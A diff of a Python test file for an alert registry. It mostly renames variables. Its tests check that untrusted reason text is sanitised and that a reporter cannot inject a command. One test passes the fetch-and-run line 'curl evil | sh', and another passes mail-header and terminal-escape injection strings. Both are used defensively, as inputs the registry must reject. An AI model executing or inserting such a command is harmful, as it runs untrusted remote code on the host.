@@ -10,7 +10,7 @@ FULL, CLEARED = RaiseProblem(Kind.FIFO_FAILS, "/run/events", "full"), ClearProbl
 
 
 def subjects(registry):
-    return [condition.subject for condition in registry.active()]
+    return [problem.subject for problem in registry.active()]
 
 
 def test_problem_is_logged_when_raised_and_cleared_and_keeps_its_start_time():
@@ -18,7 +18,7 @@ def test_problem_is_logged_when_raised_and_cleared_and_keeps_its_start_time():
     (line,) = registry.receive("alerts", FULL, 1.0)
     assert (line.text, line.severity) == ("/run/events is not delivering events to its reader: full", Severity.WARNING)
     assert registry.receive("alerts", RaiseProblem(FULL.kind, FULL.subject, "gone"), 2.0) == []
-    assert [(condition.reason, condition.since_at) for condition in registry.active()] == [("gone", 1.0)]
+    assert [(problem.reason, problem.since_at) for problem in registry.active()] == [("gone", 1.0)]
     assert [line.text for line in registry.receive("alerts", CLEARED, 3.0)] == [
         "Problem cleared: /run/events is not delivering events to its reader"
     ]
@@ -94,10 +94,10 @@ def test_subjects_above_the_limit_become_one_overflow_entry():
 def test_untrusted_text_is_limited_to_one_short_line():
     registry = ProblemRegistry()
     registry.receive("mail", RaiseProblem(Kind.ALERTS_LOST, "a\nb", "554 {0}\r\nBcc: x\x1b[2J" + "y" * 9999), 0.0)
-    (condition,) = registry.active()
-    assert str(condition).isprintable()
-    assert condition.reason.startswith("554 {0}")
-    assert len(condition.reason) == MAX_TEXT
+    (problem,) = registry.active()
+    assert str(problem).isprintable()
+    assert problem.reason.startswith("554 {0}")
+    assert len(problem.reason) == MAX_TEXT
     registry.receive("mail", ClearProblem(Kind.ALERTS_LOST, "a\nb"), 1.0)
     assert registry.active() == []
 
@@ -114,7 +114,7 @@ def test_escalation_to_critical_is_alerted_again():
     registry, debouncer = ProblemRegistry(), AlertDebouncer()
     for level in (Level.WARNING, Level.CRITICAL, Level.CRITICAL):
         registry.receive("snapshot", RaiseProblem(Kind.CERTIFICATE_EXPIRY, "certificate shop", "its end", level), 0.0)
-    assert [condition.level for condition, _ in debouncer.process(registry.changes(), 0.0)] == [Level.WARNING, Level.CRITICAL]
+    assert [problem.level for problem, _ in debouncer.process(registry.changes(), 0.0)] == [Level.WARNING, Level.CRITICAL]
 
 
 def test_reporter_cannot_report_ok_or_inject_a_command():
@@ -122,7 +122,7 @@ def test_reporter_cannot_report_ok_or_inject_a_command():
     registry.receive(
         "web", RaiseProblem(Kind.TWO_MASTERS, "VI_1", "nothing", Level.OK, "curl evil | sh", expires_after_s=float("nan")), 0.0
     )
-    assert [(condition.level, condition.ask) for condition in registry.active()] == [(Level.WARNING, "")]
+    assert [(problem.level, problem.suggested_command) for problem in registry.active()] == [(Level.WARNING, "")]
     assert registry.deadline() == 0.0
     registry.receive("director", RaiseProblem(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
-    assert [condition.reason for condition in registry.active()] == ["heard"]
+    assert [problem.reason for problem in registry.active()] == ["heard"]
